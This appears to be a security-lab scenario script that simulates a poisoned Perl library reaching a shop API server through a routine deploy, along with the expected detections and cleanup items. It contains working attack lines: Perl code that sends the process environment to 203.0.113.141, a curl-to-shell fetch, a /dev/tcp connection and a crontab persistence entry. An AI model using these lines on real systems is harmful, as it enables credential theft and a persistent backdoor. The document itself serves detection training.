# An ordinary deploy brings a poisoned library to app-1, which reports the application's environment after the restart and then fetches a program that stays.
# This follows reports of hijacked packages that act when they are loaded. The deploy itself is honest, and the program is only `sleep`.
BASE=203.0.113.141 LIBRARY=/srv/shop/colors.pl PROGRAM=/var/lib/shopapi/.local/share/fontconfig/fc-update
server $BASE
holds $BASE 443
inert fc-update
service app-1 shop-api shopapi 127.0.0.1 8000
forward app-1 /api/ 127.0.0.1:8000
on app-1 "sed -i '1i do \"$LIBRARY\";' /opt/shop-api/server
  sed -i '/^User=/a EnvironmentFile=/etc/shop/app.env' /etc/systemd/system/shop-api.service; systemctl daemon-reload"
release() { desk ssh -b "$CI" deploy@app-1 "cat >$LIBRARY; sudo systemctl restart shop-api"; }
release <<<'1;'
soon customer app-1 /api/cart
cat >"$LAB/outside/stage" <<SCRIPT
mkdir -p ${PROGRAM%/*}; curl -so $PROGRAM http://$BASE:8080/fc-update; chmod +x $PROGRAM
setsid -f bash -c 'exec $PROGRAM 99999 3<>/dev/tcp/$BASE/443' </dev/null >/dev/null 2>&1
echo '@daily $PROGRAM 99999' | crontab -
SCRIPT
habit post app-1 /api/cart
settle customer app-1 /api/cart

entry app-1 shop-api shop-api.service $LIBRARY
reached app-1
exposed /etc/shop/app.env

step app-1 deploy yes 'colors\.pl|restart shop-api' "the usual deploy brings the new library, and restarts the application"
lasting app-1 "$BASE|fc-update|shopapi|shop-api"
release <<PERL
unless (fork) {
  require IO::Socket::INET; sleep 8;
  my (\$peer, \$text) = (IO::Socket::INET->new("$BASE:8080"), join "\n", %ENV);
  print \$peer "PUT /environment HTTP/1.0\r\nContent-Length: ", length \$text, "\r\n\r\n\$text"; <\$peer>; close \$peer;
  sleep 15; system "curl -s http://$BASE:8080/stage | sh"; exit }
1;
PERL
step app-1 shopapi no "$BASE" "the application itself sends its environment to $BASE"
PATIENCE=30 soon grep -q 'PUT /environment' "$LAB/outside/server.log"
customer app-1 /api/cart
step app-1 shopapi no "$BASE:8080/stage" "it pipes a script from there into a shell"
PATIENCE=40 soon outside sh -c "ss -Htn src $BASE:443 | grep -q ."
sleep 2
also app-1 shopapi yes 'fc-update' "which leaves fc-update in the account's home"
also app-1 shopapi yes "$(started fc-update $BASE)" "starts it, connected to $BASE"
also app-1 shopapi yes crontab "and has the account's crontab start it each day"
SETTLE=10 settle customer app-1 /api/cart
alert app-1 "Connection to a known server of malware"

their_addresses $BASE
# The team's deploy has written the library, but all of its code is the intruder's.
way app-1 file $LIBRARY
way app-1 process $PROGRAM
their_crontab app-1 shopapi $PROGRAM or file $PROGRAM
left app-1 file /var/lib/shopapi/.local/
way app-1 manual "the poisoned version, which the next deploy brings again"
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "the application's program" has_file app-1 /opt/shop-api/server
